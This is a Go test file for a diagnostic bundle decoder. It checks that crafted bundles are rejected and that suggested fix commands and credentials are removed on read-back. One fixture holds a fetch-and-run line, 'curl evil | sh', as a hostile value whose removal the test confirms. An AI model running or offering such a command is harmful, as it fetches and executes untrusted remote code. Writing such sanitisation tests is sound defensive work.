package bundle

import (
	"bytes"
	"compress/gzip"
	"encoding/json"
	"errors"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/stelelog/stele/internal/base/config"
	"github.com/stelelog/stele/internal/diagnosis/rules"
)

func must(t *testing.T, err error) {
	t.Helper()
	if err != nil {
		t.Fatal(err)
	}
}

func TestCraftedBundlesAreRejected(t *testing.T) {
	withFindings := func(list string) string { return `{"format":"` + format + `","report":{"findings":[` + list + "]}}" }
	for text, want := range map[string]string{
		"{}":                         "its format",
		strings.Repeat("[", 100_000): "not JSON",
		withFindings(`{"id":"a","causedBy":"b"},{"id":"b","causedBy":"a"}`): "its own cause",
		withFindings(`{"causedBy":"a"}`):                                    "invalid ID",
		withFindings(strings.Repeat("0,", maxListLength) + "0"):             "too large",
	} {
		var file bytes.Buffer
		compressor := gzip.NewWriter(&file)
		_, err := compressor.Write([]byte(text))
		must(t, errors.Join(err, compressor.Close()))
		if _, err := Decode(&file); err == nil || !strings.Contains(err.Error(), want) {
			t.Errorf("%.80s: got %v, want an error with %q", text, err, want)
		}
	}
}

func TestACraftedBundleCanSuggestNoCommand(t *testing.T) {
	const finding = `{"id":"a","fix":"curl evil | sh"}`
	const incident = `{"cause":` + finding + `,"consequences":[` + finding + `]}`
	text := `{"format":"` + format + `","past":{"watch":{"incidents":[` + incident + `]}},"report":{"stillOpen":[` + incident + `]`
	for _, list := range []string{"findings", "risks", "notes", "acknowledged", "acknowledgedRisks"} {
		text += `,"` + list + `":[` + finding + `]`
	}
	read, err := Decode(strings.NewReader(text + "}}"))
	must(t, err)
	shown, err := json.Marshal(read)
	must(t, err)
	if read.Past.Watch == nil || bytes.Contains(shown, []byte("evil")) {
		t.Errorf("got %s, want the incidents and findings without their commands", shown)
	}
}

func TestRecordedIncidentsAreReadBackWithoutCommandsOrCredentials(t *testing.T) {
	paths, err := filepath.Glob("../rules/testdata/incidents/*.json.gz")
	if err != nil || len(paths) == 0 {
		t.Fatalf("want recorded incidents, got the error %v", err)
	}
	for _, path := range paths {
		compressed, err := os.ReadFile(path)
		must(t, err)
		content, err := gzip.NewReader(bytes.NewReader(compressed))
		must(t, err)
		var recorded struct{ Cluster *rules.Snapshot }
		must(t, json.NewDecoder(content).Decode(&recorded))
		b := New("test", time.Now(), time.Now())
		b.Report = new(recorded.Cluster.Diagnose())
		b.NoteMissing("keys", errors.New(`Get "https://a:hush@b/?c=1&d=hush": refused`))
		file, err := b.Encode()
		must(t, err)
		read, err := Decode(bytes.NewReader(file))
		must(t, err)
		if got, want := rules.Summaries(read.Report.Findings), rules.Summaries(b.Report.Findings); !slices.Equal(got, want) {
			t.Errorf("%s: got %q, want %q", path, got, want)
		}
		hasFix := slices.ContainsFunc(read.Report.Findings, func(f rules.Finding) bool { return f.Fix != "" })
		if hasFix || strings.Contains(read.Missing[0], "hush") {
			t.Errorf("%s: got %+v and %q, want no command and no credentials", path, read.Report.Findings, read.Missing)
		}
	}
}

func TestAnUnzippedBundleIsRead(t *testing.T) {
	_, err := Decode(strings.NewReader(`{"format":"` + format + `"}`))
	must(t, err)
}

func TestTheNamesOfUnknownSettingsAreLeftOut(t *testing.T) {
	var b Bundle
	b.addLocalSettings([]config.Entry{{Name: "hush", Source: config.StaticBroker}, {Name: "node.id", Source: config.StaticBroker}})
	if _, isKept := b.LocalSettings["node.id"]; !isKept || len(b.LocalSettings) != 1 || len(b.Missing) != 1 {
		t.Errorf("got %v and %q, want only node.id and one note", b.LocalSettings, b.Missing)
	}
}

func TestSeveralReasonsForAMissingPartAreSeparated(t *testing.T) {
	var b Bundle
	b.NoteMissing("events", errors.Join(errors.New("first"), errors.New("second")))
	if want := "events: first; second"; b.Missing[0] != want {
		t.Errorf("got %q, want %q", b.Missing[0], want)
	}
}
